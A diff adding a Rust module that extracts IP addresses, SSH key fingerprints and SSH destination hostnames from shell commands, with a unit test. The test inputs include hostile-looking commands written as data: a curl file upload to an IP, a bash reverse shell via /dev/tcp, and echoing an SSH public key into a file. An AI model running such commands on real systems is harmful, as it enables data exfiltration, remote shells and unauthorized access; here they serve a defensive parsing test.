@@ -1,0 +1,75 @@
+//! What a command names, so that hosts can be asked for it.
+
+use std::collections::BTreeSet;
+use std::net::IpAddr;
+
+use crate::formats::authorized_keys;
+
+/// The most things of one command.
+pub const MENTIONS_MAX: usize = 16;
+const SSH_CLIENTS: [&str; 6] = ["ssh", "scp", "sftp", "rsync", "autossh", "ssh-copy-id"];
+
+/// An address in its usual spelling. Any other text stays.
+pub fn canonical(text: &str) -> String {
+    (text.parse::<IpAddr>()).map_or_else(|_| text.to_owned(), |address| address.to_canonical().to_string())
+}
+
+/// The addresses, the fingerprints of public keys, and the words that could be the destination of an SSH client.
+pub fn of_command(command: &str) -> BTreeSet<String> {
+    let words = command.split(|letter: char| letter.is_whitespace() || "'\"`;|&()<>".contains(letter));
+    let words = Vec::from_iter(words.filter(|word| !word.is_empty()));
+    let (mut found, mut follows_client) = (BTreeSet::new(), false);
+    for (at, word) in words.iter().enumerate() {
+        let parts = word.split(['/', '@', '=', '[', ']', ',']);
+        let parts = parts.flat_map(|part| [part].into_iter().chain(part.split(':')));
+        let addresses = parts.filter_map(|part| part.parse::<IpAddr>().ok());
+        found.extend(
+            (addresses.filter(|address| !address.is_unspecified()))
+                .map(|address| address.to_canonical().to_string()),
+        );
+        if let Some(encoded) = words.get(at + 1).filter(|next| next.starts_with("AAAA")) {
+            found.extend(authorized_keys::parse(&format!("{word} {encoded}")).map(|key| key.fingerprint));
+        }
+        let name = word
+            .split(':')
+            .next()
+            .unwrap_or(word)
+            .rsplit('@')
+            .next()
+            .unwrap_or(word);
+        let is_name = name.starts_with(char::is_alphabetic)
+            && name
+                .chars()
+                .all(|letter| letter.is_ascii_alphanumeric() || "-_.".contains(letter));
+        if follows_client && is_name {
+            found.insert(name.to_ascii_lowercase());
+        }
+        follows_client |= SSH_CLIENTS.contains(&word.rsplit('/').next().unwrap_or(word));
+        if found.len() >= MENTIONS_MAX {
+            break;
+        }
+    }
+    found
+}
+
+#[cfg(test)]
+mod tests {
+    use super::*;
+
+    #[test]
+    fn command_mentions_addresses_destinations_and_keys() {
+        let key = "ssh-ed25519 AAAAC3NzaC1lZDI1NTE5AAAAIAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA";
+        for (command, expected) in [
+            ("curl -T a http://203.0.113.5:8080/up", "203.0.113.5"),
+            ("bash -i >&/dev/tcp/2001:db8::1/9", "2001:db8::1"),
+            ("/usr/bin/scp -o A=b /tmp/a ann@DB-1:/tmp", "db-1"),
+            ("cat db-1", ""),
+            (
+                &format!("echo '{key} x' >>a"),
+                &authorized_keys::parse(key).unwrap().fingerprint,
+            ),
+        ] {
+            assert_eq!(Vec::from_iter(of_command(command)).join(" "), expected);
+        }
+    }
+}
